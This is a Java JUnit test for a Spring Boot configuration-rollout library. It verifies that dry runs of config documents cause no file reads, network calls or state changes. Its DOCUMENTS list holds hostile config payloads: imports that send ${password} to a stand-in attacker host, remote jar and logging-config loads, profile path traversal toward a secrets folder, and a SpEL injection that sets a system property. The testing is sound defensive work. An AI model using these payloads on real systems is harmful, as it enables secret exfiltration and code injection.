package comparison;

import static java.nio.charset.StandardCharsets.UTF_8;
import static org.assertj.core.api.Assertions.assertThat;

import com.sun.net.httpserver.HttpServer;
import com.ulisesbocchio.jasyptspringboot.annotation.EnableEncryptableProperties;
import io.quorate.Quorate;
import io.quorate.client.QuorateClient;
import io.quorate.recipes.config.Releases;
import io.quorate.recipes.config.RolloutStatus;
import io.quorate.server.embedded.EmbeddedEnsemble;
import io.quorate.server.embedded.QuorateEnsemble;
import io.quorate.spring.QuorateAutoConfiguration;
import io.quorate.spring.config.ConfigImportAutoConfiguration;
import io.quorate.spring.config.ConfigurationChanged;
import io.quorate.spring.config.ConfigurationRejected;
import io.quorate.spring.config.Live;
import jakarta.annotation.PostConstruct;
import java.io.IOException;
import java.io.InputStream;
import java.net.InetAddress;
import java.net.InetSocketAddress;
import java.nio.file.Files;
import java.nio.file.Path;
import java.time.Duration;
import java.util.ArrayList;
import java.util.HashMap;
import java.util.List;
import java.util.Map;
import java.util.concurrent.CopyOnWriteArrayList;
import jdk.jfr.Recording;
import jdk.jfr.consumer.RecordingFile;
import org.junit.jupiter.api.AfterEach;
import org.junit.jupiter.api.BeforeEach;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;
import org.slf4j.LoggerFactory;
import org.springframework.beans.factory.annotation.Autowired;
import org.springframework.beans.factory.annotation.Value;
import org.springframework.boot.SpringApplication;
import org.springframework.boot.autoconfigure.ImportAutoConfiguration;
import org.springframework.boot.context.properties.ConfigurationProperties;
import org.springframework.boot.context.properties.EnableConfigurationProperties;
import org.springframework.cloud.autoconfigure.ConfigurationPropertiesRebinderAutoConfiguration;
import org.springframework.cloud.autoconfigure.RefreshAutoConfiguration;
import org.springframework.cloud.context.environment.EnvironmentChangeEvent;
import org.springframework.context.ConfigurableApplicationContext;
import org.springframework.context.annotation.Bean;
import org.springframework.context.annotation.Configuration;
import org.springframework.context.event.EventListener;
import org.springframework.core.env.ConfigurableEnvironment;
import org.springframework.core.env.MapPropertySource;
import org.springframework.core.io.Resource;

/** A dry run reads no file, opens no connection and changes nothing, whatever its document says. */
@QuorateEnsemble(servers = 1)
class HostileDocumentsTest {
  private static final String STORED = "vault: none\n";

  /** SECRET stands for a file with a secret, and HOST for the attacker's server. */
  private static final List<String> DOCUMENTS =
      """
      spring.config.import: ['file:SECRET[.yaml]', 'http://HOST/${key}.yml']
      spring.config.import: optional:file:SECRET
      spring.config.import: SECRET
      spring.config.import: a.yml;file:SECRET
      spring.config.import: quorate:/a.yml;file:SECRET
      spring.config.import: configtree:FOLDER/
      spring.config.import: optional:configserver:http://HOST/${password}
      spring.config.import: jar:http://HOST/a.jar!/a.yml
      {where: 'http://HOST/a.yml', spring.config.import: '${where}'}
      {SPRING.CONFIG.IMPORT: 'http://HOST/a.yml'}
      {spring.config.activate.on-profile: default, spring.config.import: 'http://HOST/a.yml'}
      {spring.config.location: 'file:SECRET', spring.config.additional-location: 'http://HOST/a.yml'}
      {spring.profiles: {validate: false, include: /../secrets/shop}}
      {spring.profiles.include: /../secrets/shop}
      {'spring.profiles[validate]': false, spring.profiles.include: '\\..\\secrets\\shop'}
      {quorate.config.allowed-imports: 'file:SECRET', spring.config.import: 'file:SECRET'}
      {spring.cloud.config: {uri: 'http://HOST', name: '${password}'}, spring.application.json: '{}'}
      extra: http://HOST/${password}.yml
      extra: file:SECRET
      {quorate.secret-keys: SECRET, a: '{cipher}00'}
      {encrypt.key-store: {location: 'http://HOST/a', alias: a, password: a}, a: '{cipher}00'}
      {jasypt.encryptor.private-key-location: 'file:SECRET', a: ENC(00)}
      opener.stream: http://HOST/${password}
      opener.path: http://HOST/${password} |
      opener.resources: jar:http://HOST/a.jar!/*
      opener.streams.a: http://HOST/
      opener.key: http://HOST/${password}
      opener.by-key: {'[http://HOST/a]': a}
      keys: http://HOST/a
      shared.headers.hostile: a
      value.stream: http://HOST/${password}
      value.number: '#{T(System).setProperty("hostile", "1")}'
      {started.size: 1, global.size: 1, made.size: 1, set-property: 1}
      {logging.level.hostile: debug, logging.config: 'http://HOST/a.xml'}
      """
          .lines()
          .toList();

  /** Everything that a dry run must not cause. */
  private static final List<String> EFFECTS = new CopyOnWriteArrayList<>();

  @TempDir Path directory;
  private Path secret;
  private HttpServer attacker;
  private EmbeddedEnsemble ensemble;
  private Releases releases;

  @ConfigurationProperties("opener")
  record Opener(
      InputStream stream,
      Path path,
      Resource[] resources,
      Map<String, InputStream> streams,
      Key key,
      Map<Key, String> byKey) {}

  /** Spring Security converts a location to an {@code RSAPublicKey} in the same way. */
  public static class Key {
    public static Key valueOf(String location) {
      EFFECTS.add("conversion of " + location);
      return new Key();
    }
  }

  @ConfigurationProperties("keys")
  public static class Keys extends ArrayList<Key> {}

  @ConfigurationProperties("shared")
  public static class Shared {
    static final Map<String, String> HEADERS = new HashMap<>();

    public Map<String, String> getHeaders() {
      return HEADERS;
    }
  }

  @ConfigurationProperties("started")
  public static class Started {
    private int size;

    public void setSize(int size) {
      this.size = size;
    }

    @PostConstruct
    void start() {
      EFFECTS.add("init with " + size);
    }
  }

  @ConfigurationProperties("global")
  public static class Global {
    static int size;

    public void setSize(int next) {
      size = next;
    }
  }

  public static class Made extends Started {}

  @ConfigurationProperties("coded")
  record Coded(int size) {}

  /** It has the method of an {@code EnvironmentPostProcessor}, whose package differs by version. */
  public static class Decoder {
    public void postProcessEnvironment(
        ConfigurableEnvironment environment, SpringApplication unused) {
      System.setProperty("set-meanwhile", "true");
      String text = environment.getProperty("coded.size", "");
      if (text.startsWith("hex:")) {
        Map<String, Object> decoded = Map.of("coded.size", Integer.parseInt(text.substring(4), 16));
        environment.getPropertySources().addFirst(new MapPropertySource("decoded", decoded));
      }
    }
  }

  @Configuration(proxyBeanMethods = false)
  @EnableEncryptableProperties
  @EnableConfigurationProperties({
    Opener.class,
    Keys.class,
    Started.class,
    Global.class,
    Coded.class,
    Shared.class
  })
  @ImportAutoConfiguration({
    QuorateAutoConfiguration.class,
    ConfigImportAutoConfiguration.class,
    RefreshAutoConfiguration.class,
    ConfigurationPropertiesRebinderAutoConfiguration.class
  })
  static class Shop {
    @Autowired Live<Opener> opener;
    @Autowired Live<Made> made;

    @Value("${value.stream:classpath:application.properties}")
    InputStream stream;

    @Value("${value.number:1}")
    int number;

    @Bean
    @ConfigurationProperties("made")
    static Made made() {
      EFFECTS.add("factory method");
      return new Made();
    }

    @EventListener({
      EnvironmentChangeEvent.class,
      ConfigurationChanged.class,
      ConfigurationRejected.class
    })
    void hear(Object event) {
      EFFECTS.add(event.toString());
    }
  }

  @BeforeEach
  void prepare(EmbeddedEnsemble servers, QuorateClient client) throws Exception {
    ensemble = servers;
    releases = Quorate.on(client).releases("/" + directory.getFileName() + "/config");
    releases.draft().put("shop.yml", STORED.getBytes(UTF_8)).publish();
    secret = Files.createDirectory(directory.resolve("secrets")).resolve("shop.yml");
    Files.writeString(secret, "key: hunter2");
    attacker = HttpServer.create(new InetSocketAddress(InetAddress.getLoopbackAddress(), 0), 0);
    attacker.createContext(
        "/",
        exchange -> {
          EFFECTS.add("request for " + exchange.getRequestURI());
          exchange.sendResponseHeaders(404, -1);
          exchange.close();
        });
    attacker.start();
  }

  @AfterEach
  void stop() {
    attacker.stop(0);
    System.clearProperty("set-meanwhile");
  }

  /** Its local files have a placeholder in an import, and an import of another server. */
  private ConfigurableApplicationContext start(String setting) throws IOException {
    Files.writeString(
        directory.resolve("application-default.yml"),
        "spring.config.import: ['optional:${extra:file:none.yml}', 'optional:configserver:']");
    Files.createDirectory(directory.resolve("application-"));
    var application =
        SpringApplication.run(
            Shop.class,
            "--spring.config.import=quorate:" + releases.root(),
            "--spring.config.additional-location=" + directory + "/",
            "--spring.cloud.config.enabled=true",
            "--password=hunter2",
            "--quorate.connect=" + ensemble.connectString(),
            "--" + setting);
    ensemble.await("the report", () -> !releases.readersAsync().join().isEmpty());
    EFFECTS.clear();
    return application;
  }

  private RolloutStatus dryRun(String document) throws Exception {
    String text =
        document
            .replace("SECRET", secret.toString())
            .replace("FOLDER", secret.getParent().toString())
            .replace("HOST", "127.0.0.1:" + attacker.getAddress().getPort());
    Path events = directory.resolve("reads.jfr");
    RolloutStatus status;
    try (Recording reads = new Recording()) {
      reads.enable("jdk.FileRead").withoutThreshold().withoutStackTrace();
      reads.start();
      var draft = releases.draft().put("shop.yml", text.getBytes(UTF_8));
      status = draft.rollout().dryRun().deadline(Duration.ofSeconds(30)).start().await();
      reads.dump(events);
    }
    RecordingFile.readAllEvents(events).stream()
        .map(event -> String.valueOf(event.getString("path")))
        .filter(path -> path.contains("secrets"))
        .forEach(path -> EFFECTS.add("read of " + path));
    assertThat(status.processes())
        .singleElement()
        .extracting(RolloutStatus.Mark::state)
        .isNotEqualTo(RolloutStatus.State.UNCHECKED);
    return status;
  }

  @Test
  void dryRun_hasNoEffect() throws Exception {
    try (var application = start("a=b")) {
      Map<Object, Object> system = Map.copyOf(System.getProperties());
      String sources = application.getEnvironment().getPropertySources().toString();

      for (String document : DOCUMENTS) {
        assertThat(dryRun(document).lines().toString()).as(document).doesNotContain("hunter2");
        assertThat(EFFECTS).as(document).isEmpty();
      }

      assertThat(Global.size).isZero();
      assertThat(Shared.HEADERS).isEmpty();
      assertThat(LoggerFactory.getLogger("hostile").isDebugEnabled()).isFalse();
      assertThat(System.getProperties()).containsAllEntriesOf(system).doesNotContainKey("hostile");
      assertThat(application.getEnvironment().getPropertySources()).hasToString(sources);
    }
  }

  /** This also shows that the test notices a read. */
  @Test
  void listedFile_isRead() throws Exception {
    try (var application = start("quorate.config.allowed-imports=file:" + secret)) {
      assertThat(dryRun("spring.config.import: file:SECRET").succeeded()).isTrue();

      assertThat(EFFECTS).contains("read of " + secret);
    }
  }

  @Test
  void listedPostProcessor_runs_andNoSystemPropertyIsUndone() throws Exception {
    try (var application =
        start("quorate.config.check-post-processors=" + Decoder.class.getName())) {
      assertThat(dryRun("coded.size: hex:ff").reason()).isEmpty();
      assertThat(dryRun("coded.size: ff").reason()).contains("not a number");

      assertThat(System.getProperty("set-meanwhile")).isEqualTo("true");
    }
  }
}
